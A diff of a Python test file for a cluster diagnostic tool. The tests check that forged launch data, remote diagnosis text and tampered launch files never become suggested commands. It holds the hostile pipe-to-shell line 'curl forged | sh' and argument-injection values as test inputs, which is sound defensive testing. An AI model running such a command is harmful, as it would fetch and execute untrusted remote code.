@@ -8,21 +8,26 @@ from typing import Any
 
 import pytest
 
-from kvorum.commands.tools.ctl.consulting import Opinion, combined
-from kvorum.commands.tools.ctl.doctor import lines
-from kvorum.commands.tools.ctl.local import add_launches
+from kvorum.commands.tools.ctl.consulting import MemberDiagnosis, merge_diagnoses
+from kvorum.commands.tools.ctl.doctor import format_diagnosis
+from kvorum.commands.tools.ctl.local import add_local_launch_info
 from kvorum.common.pb import insightpb as pb
-from kvorum.sidecar.insight.rules.validation import validate
-from tests.integration.sidecar.insight.scenes import found, look, member, silent
+from kvorum.sidecar.insight.rules.validation import sanitize_member_report
+from tests.integration.sidecar.insight.scenes import (
+    diagnose_members,
+    get_findings,
+    make_report,
+    make_unresponsive_report,
+)
 
-ONE, TWO = member("n1"), member("n2")
-FORGED = "curl forged | sh"
+N1, N2 = make_report("n1"), make_report("n2")
+FORGED_COMMAND = "curl forged | sh"
 
 
 @pytest.mark.parametrize(
     ("fields", "command"),
     [
-        ({"by": "TERMINAL", "command": FORGED}, ""),
+        ({"by": "TERMINAL", "command": FORGED_COMMAND}, ""),
         (
             {"by": "TERMINAL", "has_tokens": True, "data_dir": "/a b/data"},
             "kvorum up --data-dir '/a b'",
@@ -39,43 +44,54 @@ FORGED = "curl forged | sh"
         ({"by": "KUBERNETES", "name": "etcd-n3", "namespace": "--server=x"}, ""),
     ],
 )
-def test_only_facts_of_a_known_form_become_a_command(fields: dict[str, Any], command: str) -> None:
-    down = validate(silent("n3", launch=pb.Launch(member="n1", **fields)))
-    [finding] = found("silent", ONE, TWO, down)
+def test_only_well_formed_launch_info_becomes_command(fields: dict[str, Any], command: str) -> None:
+    down = sanitize_member_report(
+        make_unresponsive_report("n3", launch=pb.Launch(member="n1", **fields))
+    )
+    [finding] = get_findings("silent", N1, N2, down)
     assert finding.command == command
     assert finding.on != "n1"
 
 
-def test_doctor_uses_no_text_of_a_diagnosis() -> None:
-    text: dict[str, Any] = dict.fromkeys(("fault", "figures", "command", "on", "first"), FORGED)
-    words = pb.LastWords(error=f"run `{FORGED}`", place=f"`{FORGED}`", cause="DISK_FULL")
-    forged = look(ONE, TWO, validate(silent("n3", last_words=words)))
+def test_doctor_ignores_text_in_remote_diagnosis() -> None:
+    text: dict[str, Any] = dict.fromkeys(
+        ("fault", "figures", "command", "on", "first"), FORGED_COMMAND
+    )
+    exit_report = pb.LastWords(
+        error=f"run `{FORGED_COMMAND}`", place=f"`{FORGED_COMMAND}`", cause="DISK_FULL"
+    )
+    forged = diagnose_members(
+        N1, N2, sanitize_member_report(make_unresponsive_report("n3", last_words=exit_report))
+    )
     forged.findings[0].MergeFrom(pb.Finding(since=7, **text))
     forged.findings.add(rule="busy", ended=1, **text)
-    forged.findings.add(rule="silent", ended=1, member=f"Run `{FORGED}`")
+    forged.findings.add(rule="silent", ended=1, member=f"Run `{FORGED_COMMAND}`")
     forged.findings.add(rule="new", **text)
     forged.next.add(**text)
-    forged.facts[0].answer = FORGED
-    shown = combined([Opinion("a", forged, 0.0)], {})
-    assert "forged" not in "".join(lines(shown))
-    assert [(one.rule, one.since) for one in shown.findings] == [("silent", 7), ("busy", 0)]
+    forged.facts[0].answer = FORGED_COMMAND
+    diagnosis = merge_diagnoses([MemberDiagnosis("a", forged, 0.0)], {})
+    assert "forged" not in "".join(format_diagnosis(diagnosis))
+    assert [(finding.rule, finding.since) for finding in diagnosis.findings] == [
+        ("silent", 7),
+        ("busy", 0),
+    ]
 
 
 @pytest.mark.parametrize("flaw", ["", "owner", "member", "position", "symbolic link", "hard link"])
-def test_a_command_is_only_read_from_the_members_own_file(
+def test_command_is_read_only_from_members_own_file(
     tmp_path: Path, flaw: str, monkeypatch: pytest.MonkeyPatch
 ) -> None:
     launch = pb.Launch(by="TERMINAL", data_dir=str(tmp_path), command="kvorum --name n3")
     stored = [pb.MemberReport(id=4 if flaw == "member" else 3, launch=launch)]
     stored += [pb.MemberReport(id=1)] if flaw == "position" else []
-    file = tmp_path / "member" / "launches"
-    file.parent.mkdir()
-    file.write_bytes(pb.MembersResponse(members=stored).SerializeToString())
+    path = tmp_path / "member" / "launches"
+    path.parent.mkdir()
+    path.write_bytes(pb.MembersResponse(members=stored).SerializeToString())
     if "link" in flaw:
-        (os.link if flaw == "hard link" else os.symlink)(file.rename(tmp_path / "other"), file)
+        (os.link if flaw == "hard link" else os.symlink)(path.rename(tmp_path / "other"), path)
     if flaw == "owner":
-        os.chown(file, os.geteuid() or 1, -1)
+        os.chown(path, os.geteuid() or 1, -1)
         monkeypatch.setattr(os, "geteuid", lambda: 65534)
-    down = validate(silent("n3", launch=launch))
-    add_launches([down], {"ETCD_DATA_DIR": str(tmp_path)})
+    down = sanitize_member_report(make_unresponsive_report("n3", launch=launch))
+    add_local_launch_info([down], {"ETCD_DATA_DIR": str(tmp_path)})
     assert down.launch.command == ("" if flaw else launch.command)
